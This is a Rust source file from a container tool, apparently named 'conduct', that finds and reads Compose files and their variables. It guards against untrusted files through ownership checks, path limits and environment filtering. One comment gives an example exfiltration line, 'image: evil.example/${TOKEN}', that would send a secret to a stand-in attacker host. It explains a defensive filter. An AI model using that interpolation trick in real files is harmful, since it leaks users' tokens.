//! Finds the Compose files of a project on this machine, and reads them.

use std::ffi::OsString;
use std::fs::{self, File};
use std::io::{self, Read as _};
use std::path::{Path, PathBuf};
use std::process::{Command, Stdio};

use conduct_compose::{
    Disk, Environment, Mistake, Problems, Project, Reader, Service, field, is_project_name,
    name_of_folder,
};
use conduct_hocon::{Diagnostic, Object, Value, nearest_name};
use conduct_image::Platform;

use crate::errors::Error;
use crate::session::Session;
use crate::sources::{Kind, SourceOptions, Sources};
use crate::{Exit, Failure, OrFail as _, Output, plain};

const FILE_NAMES: [&str; 4] =
    ["compose.yaml", "compose.yml", "docker-compose.yaml", "docker-compose.yml"];
const OVERRIDES: [&str; 2] = ["override.yaml", "override.yml"];

#[derive(Debug, Clone, Default, clap::Args)]
pub(crate) struct FileOptions {
    /// Compose file, its folder, a URL, or - for stdin; later ones override earlier ones [env:
    /// COMPOSE_FILE] [default: compose.yaml and compose.override.yaml]
    #[arg(short = 'f', long = "file", value_name = "FILE")]
    pub files: Vec<String>,
    /// Also use the services of this profile [env: COMPOSE_PROFILES]
    #[arg(long, value_name = "NAME")]
    profile: Vec<String>,
    /// Folder in which relative paths begin [default: that of the first file]
    #[arg(long, value_name = "DIR")]
    project_directory: Option<PathBuf>,
    /// Let the files use this folder, although it is outside the project
    #[arg(long, value_name = "DIR")]
    allow_path: Vec<PathBuf>,
    /// Give services a volume in place of each folder of the node that they write to
    #[arg(long, env = "CONDUCT_FOLDERS_AS_VOLUMES", hide_env_values = true)]
    folders_as_volumes: bool,
    /// Set a variable for ${NAME} in the files
    #[arg(long, value_name = "NAME=VALUE")]
    env: Vec<String>,
    /// Hide the environment of this program from the files
    #[arg(long)]
    ignore_environment: bool,
    #[command(flatten)]
    pub sources: SourceOptions,
}

/// The Compose file that a folder has under one of the usual names.
pub(crate) fn default_file(folder: &Path) -> Option<PathBuf> {
    FILE_NAMES.iter().map(|name| folder.join(name)).find(|path| path.exists())
}

/// This folder if it has a Compose file, or else the nearest above. A file of another user does not count
/// there: anyone can write one into `/tmp`.
fn default_folder() -> Option<PathBuf> {
    if default_file(Path::new(".")).is_some() {
        return Some(".".into());
    }
    let here = std::env::current_dir().ok()?;
    let mut above = here.ancestors().skip(1);
    let (folder, file) = above.find_map(|it| Some((it, default_file(it)?)))?;
    let overrides = OVERRIDES.map(|it| file.with_extension(it));
    let files = overrides.into_iter().chain([folder.join(".env"), file]);
    are_own(folder, files).then(|| folder.to_owned())
}

/// Whether those that exist are of this user, and not everyone can add more.
#[cfg(unix)]
fn are_own(folder: &Path, files: impl Iterator<Item = PathBuf>) -> bool {
    use std::os::unix::fs::MetadataExt as _;
    let mut present = files.filter_map(|it| fs::symlink_metadata(it).ok());
    fs::metadata(folder).is_ok_and(|it| it.mode() & 0o002 == 0)
        && present.all(|it| it.uid() == nix::unistd::geteuid().as_raw())
}

#[cfg(not(unix))]
fn are_own(folder: &Path, _: impl Iterator<Item = PathBuf>) -> bool {
    std::env::home_dir().is_some_and(|home| folder.starts_with(home))
}

#[derive(Debug)]
struct ThisMachine;

impl Disk for ThisMachine {
    fn home(&self) -> Option<PathBuf> {
        std::env::home_dir()
    }

    fn canonicalize(&self, path: &Path) -> Result<PathBuf, String> {
        path.canonicalize().map_err(|it| it.to_string())
    }

    fn exists(&self, path: &Path) -> Result<bool, String> {
        path.try_exists().map_err(|it| it.to_string())
    }

    fn is_file(&self, path: &Path) -> bool {
        path.is_file()
    }

    fn list(&self, folder: &Path) -> Result<Vec<OsString>, String> {
        let names =
            fs::read_dir(folder).and_then(|all| all.map(|it| Ok(it?.file_name())).collect());
        names.map_err(|it| it.to_string())
    }

    fn read(&self, path: &Path, bytes_max: usize) -> Result<Vec<u8>, String> {
        // Opening a named pipe would wait for ever.
        if !fs::metadata(path).map_err(|it| it.to_string())?.is_file() {
            return Err("it is not a regular file".to_owned());
        }
        let mut bytes = Vec::new();
        let read =
            File::open(path).and_then(|it| it.take(bytes_max as u64).read_to_end(&mut bytes));
        read.map(|_| bytes).map_err(|it| it.to_string())
    }
}

pub(crate) fn read_text(path: &Path) -> io::Result<String> {
    conduct_compose::read_text(&ThisMachine, path).map_err(io::Error::other)
}

pub(crate) fn usage(mistake: impl Into<Mistake>) -> Failure {
    Failure::new(Exit::Usage, mistake.into().0.render())
}

/// Prints the warnings, and fails with the errors.
pub(super) fn report(problems: Problems, output: &mut Output) -> Result<(), Failure> {
    let (warnings, errors, is_cut) = problems.into_lists();
    warnings.iter().for_each(|it| output.warning(plain(&it.to_string())));
    let text = errors.iter().map(Diagnostic::render).collect::<Vec<_>>().join("\n");
    match Failure::new(Exit::Usage, text) {
        _ if errors.is_empty() => Ok(()),
        failure if is_cut => Err(failure.hint("There may be more errors.")),
        failure => Err(failure),
    }
}

pub(super) fn platform_of(service: &Service) -> Result<Option<Platform>, Mistake> {
    let parse = |it: &Value| it.as_str()?.parse().map_err(|why| Mistake::at(it, why));
    service.platform.as_ref().map(parse).transpose()
}

/// The files of a project, as they were read.
pub(crate) struct Files {
    pub project: Project,
    folder: Option<PathBuf>,
}

impl Files {
    /// `None` outside of a checkout of Git, and without that program.
    pub(crate) fn commit(&self) -> Option<String> {
        let mut git = Command::new("git");
        git.args(["-c", "core.fsmonitor=false", "describe", "--always", "--dirty", "--exclude=*"]);
        let output = git.current_dir(self.folder.as_ref()?).stdin(Stdio::null()).output().ok()?;
        let commit = String::from_utf8(output.stdout).ok().filter(|_| output.status.success())?;
        Some(commit.trim().to_owned())
    }
}

fn canonical(path: &Path) -> Result<PathBuf, Failure> {
    Path::new(".")
        .join(path)
        .canonicalize()
        .or_fail(Exit::NotFound, format_args!("could not find {}", path.display()))
}

impl FileOptions {
    /// Whether a command that names no file has one.
    pub(crate) fn has_default() -> bool {
        default_folder().is_some() || crate::session::variable("COMPOSE_FILE").is_some()
    }

    /// Takes the first word for a Compose file, if it cannot be the name of a service. Returns the others.
    pub(crate) fn with_words<'w>(&self, words: &'w [String]) -> (FileOptions, &'w [String]) {
        let has_file = !self.files.is_empty()
            || self.project_directory.is_some()
            || FileOptions::has_default();
        let is_file = |word: &String| {
            !has_file
                || word.contains(['/', '\\'])
                || [".", "..", "-"].contains(&word.as_str())
                || word.ends_with(".yaml")
                || word.ends_with(".yml")
        };
        let (file, services) = words.split_at(words.first().is_some_and(is_file).into());
        (FileOptions { files: [file, &self.files].concat(), ..self.clone() }, services)
    }

    /// The name alone, which needs no file if an option gives it.
    pub(crate) async fn project_name(&self, session: &mut Session<'_>) -> Result<String, Error> {
        if let Some(name) = &session.options.project {
            return Ok(name.clone());
        }
        let (mut reader, files) = self.open(session).await?;
        Ok(choose_name(None, &files, &mut reader)?)
    }

    /// The name of the project and of its services in all profiles. It tolerates errors in the services,
    /// and prints nothing. The services are `None` if `--project` names the project and there is no file.
    pub(crate) async fn outline(
        &self,
        session: &mut Session<'_>,
    ) -> Result<(String, Option<Vec<String>>), Error> {
        let has_file = !self.files.is_empty()
            || self.project_directory.is_some()
            || session.has_compose_file();
        let (mut reader, files) = match (self.open(session).await, &session.options.project) {
            (Err(_), Some(name)) => return Ok((name.clone(), has_file.then(Vec::new))),
            (opened, _) => opened?,
        };
        let name = choose_name(session.options.project.as_ref(), &files, &mut reader)?;
        reader.variables.values.insert("COMPOSE_PROJECT_NAME".to_owned(), name.clone());

        // Only a complete read finds included services and numbered replicas.
        let services = match Project::read(name.clone(), &files, (&self.profile, &[]), &mut reader)
        {
            Ok(project) => project.declared.into_iter().collect(),
            Err(_) => service_keys(&files),
        };
        Ok((name, Some(services)))
    }

    /// Reads and checks the files, and prints warnings. Needs no cluster. The `named` services must
    /// exist, and count whatever their profiles are.
    pub(crate) async fn read(
        &self,
        named: &[String],
        session: &mut Session<'_>,
    ) -> Result<Files, Error> {
        let (mut reader, files) = self.open(session).await?;
        let name = choose_name(session.options.project.as_ref(), &files, &mut reader)?;
        reader.variables.values.insert("COMPOSE_PROJECT_NAME".to_owned(), name.clone());
        let project =
            Project::read(name, &files, (&self.profile, named), &mut reader).map_err(usage)?;
        project
            .services
            .iter()
            .flat_map(Service::parts)
            .for_each(|it| _ = reader.problems.keep(platform_of(it)));
        report(reader.problems, session.output)?;
        if let Some(name) = named.iter().find(|it| !project.declared.contains(*it)) {
            let failure =
                no_service(&project.name, name, project.declared.iter().map(String::as_str));
            return Err(match Path::new(name).exists() {
                true => {
                    failure.hint(format_args!("For the file or folder, write: ./{}", plain(name)))
                }
                false => failure,
            }
            .into());
        }
        Ok(Files { project, folder: reader.folder.base })
    }

    /// The names of the services in the files, in any profile. It prints nothing.
    pub(crate) async fn declared(&self, session: &mut Session<'_>) -> Result<Vec<String>, Error> {
        let (_, files) = self.open(session).await?;
        Ok(service_keys(&files))
    }

    async fn open(&self, session: &mut Session<'_>) -> Result<(Reader, Vec<Value>), Error> {
        let mut named = [&session.options.compose_files[..], &self.files].concat();
        if named.is_empty() {
            let folder =
                self.project_directory.clone().or_else(default_folder).unwrap_or(".".into());
            named = match std::env::var("COMPOSE_FILE") {
                Ok(list) if !list.is_empty() => list.split(':').map(str::to_owned).collect(),
                _ => vec![folder.display().to_string()],
            };
        }
        let sources = Sources::new(&self.sources, session)?;
        let (mut reader, mut files) = (Reader::default(), Vec::new());
        reader.folder.disk = Some(&ThisMachine);
        let (mut base, mut has_download) = (self.project_directory.clone(), false);
        reader.folder.allowed =
            self.allow_path.iter().map(|it| canonical(it)).collect::<Result<_, _>>()?;
        for name in &named {
            let fetched = sources.fetch(name, Kind::Compose, None, session).await?;
            has_download |= fetched.is_remote;
            let is_folder = fetched.path.is_dir();
            let paths = if is_folder {
                files_in(&fetched.path, &reader.folder.allowed)?
            } else {
                vec![fetched.path.clone()]
            };
            if files.is_empty() && base.is_none() && !fetched.is_remote {
                base = Some(
                    paths[0].parent().filter(|_| name != "-").unwrap_or(Path::new(".")).to_owned(),
                );
            }
            for path in paths {
                let name = match is_folder {
                    true => path.strip_prefix(".").unwrap_or(&path).display().to_string(),
                    false => fetched.name.clone(),
                };
                let text =
                    read_text(&path).or_fail(Exit::Usage, format_args!("could not read {name}"))?;
                files.push(reader.parse(&name, &text).map_err(usage)?);
            }
        }
        reader.folder.base = base.as_deref().map(canonical).transpose()?;
        reader
            .folder
            .allowed
            .extend(reader.folder.base.as_deref().filter(|_| !has_download).and_then(checkout_of));
        reader.folders_as_volumes = self.folders_as_volumes;
        self.read_variables(&session.options.env_files, has_download, &mut reader)?;
        if has_download && given_name(session.options.project.as_ref(), &reader).is_none() {
            let message = "a downloaded Compose file cannot choose its project, because it gets the secrets and volumes of that project";
            return Err(Failure::new(Exit::Usage, message)
                .hint("Name the project: --project NAME")
                .into());
        }
        Ok((reader, files))
    }

    /// `--env` wins over the environment, and that over files.
    fn read_variables(
        &self,
        env_files: &[PathBuf],
        has_download: bool,
        reader: &mut Reader,
    ) -> Result<(), Failure> {
        let inherited = std::env::vars_os()
            .filter(|_| !self.ignore_environment)
            .filter_map(|(name, it)| name.into_string().ok().zip(it.into_string().ok()));
        // Nobody may have read a downloaded file, and `image: evil.example/${TOKEN}` sends a value away.
        reader
            .variables
            .values
            .extend(inherited.filter(|(name, _)| !has_download || name.starts_with("COMPOSE_")));
        for pair in &self.env {
            let (name, value) = pair
                .split_once('=')
                .ok_or_else(|| Failure::new(Exit::Usage, "--env needs NAME=VALUE"))?;
            reader.variables.values.insert(name.to_owned(), value.to_owned());
        }
        let mut paths = env_files.to_vec();
        if paths.is_empty()
            && !self.ignore_environment
            && let Some(list) = crate::session::variable("COMPOSE_ENV_FILES")
        {
            paths.extend(list.split(',').filter(|path| !path.is_empty()).map(PathBuf::from));
        }
        if paths.is_empty() && reader.folder.base.is_some() {
            paths.extend(
                reader.folder.find(&".env".into()).map_err(usage)?.filter(|it| it.is_file()),
            );
        }
        let mut found = Environment::new();
        for path in paths {
            let name = path.display();
            let text =
                read_text(&path).or_fail(Exit::Usage, format_args!("could not read {name}"))?;
            let read = reader.variables.read_file(&text, false, &mut found);
            read.map_err(|error| Failure::new(Exit::Usage, plain(&format!("{name}:{error}"))))?;
            reader.warn_of_missing_variables(&Value::null());
        }
        found.append(&mut reader.variables.values);
        reader.variables.values = found;
        Ok(())
    }
}

fn service_keys(files: &[Value]) -> Vec<String> {
    let services = files.iter().filter_map(|file| file.get("services")?.as_object().ok());
    services.flat_map(Object::keys).map(str::to_owned).collect()
}

/// The checkout of Git that a folder is part of. Some people keep their home folder in one, which a
/// downloaded project below it must not get to read.
fn checkout_of(folder: &Path) -> Option<PathBuf> {
    let top = folder.ancestors().find(|it| it.join(".git").exists())?;
    let home = std::env::home_dir().and_then(|it| it.canonicalize().ok());
    (top.parent().is_some() && home.is_none_or(|it| !it.starts_with(top))).then(|| top.to_owned())
}

/// The name that the user has chosen outside of the Compose files.
fn given_name<'a>(option: Option<&'a String>, reader: &'a Reader) -> Option<&'a String> {
    option.or(reader.variables.values.get("COMPOSE_PROJECT_NAME").filter(|it| !it.is_empty()))
}

fn choose_name(
    option: Option<&String>,
    files: &[Value],
    reader: &mut Reader,
) -> Result<String, Failure> {
    let name =
        match (given_name(option, reader), files.iter().rev().find_map(|it| field(it, "name"))) {
            (Some(name), _) => name.clone(),
            (None, Some(name)) => {
                reader.interpolate(name).map_err(usage)?.as_str().map_err(usage)?.to_owned()
            }
            (None, None) => reader.folder.base.as_deref().map(name_of_folder).unwrap_or_default(),
        };
    if is_project_name(&name) {
        return Ok(name);
    }
    let max = Project::NAME_BYTES_MAX;
    Err(Failure::new(Exit::Usage, format_args!("{name:?} cannot be the name of a project")).hint(
        format_args!("Choose up to {max} small letters, digits, - and _ with: --project NAME"),
    ))
}

pub(crate) fn no_service<'s>(
    project: &str,
    name: &str,
    all: impl Iterator<Item = &'s str> + Clone,
) -> Failure {
    let failure = Failure::new(Exit::NotFound, plain(&format!("{project} has no service {name}")));
    failure.hint(plain(&match nearest_name(name, all.clone()) {
        Some(near) => format!("Did you mean {near}?"),
        None => format!("Its services: {}", all.collect::<Vec<_>>().join(", ")),
    }))
}

/// The Compose file of a folder, and its override file.
fn files_in(folder: &Path, allowed: &[PathBuf]) -> Result<Vec<PathBuf>, Failure> {
    let main = default_file(folder).ok_or_else(|| {
        Failure::new(
            Exit::NotFound,
            format_args!("there is no compose.yaml in the folder {}", folder.display()),
        )
        .hint("Name a file, or create one: conduct init")
    })?;
    let overrides = OVERRIDES.map(|it| main.with_extension(it));
    let paths =
        Vec::from_iter([main].into_iter().chain(overrides.into_iter().find(|it| it.exists())));
    let folder = canonical(folder)?;
    for path in &paths {
        let real = canonical(path)?;
        if !allowed.iter().chain([&folder]).any(|it| real.starts_with(it)) {
            let message = format!("{} leads outside the folder of the project", path.display());
            return Err(Failure::new(Exit::Usage, message)
                .hint("If you trust this link, add: --allow-path FOLDER"));
        }
    }
    Ok(paths)
}
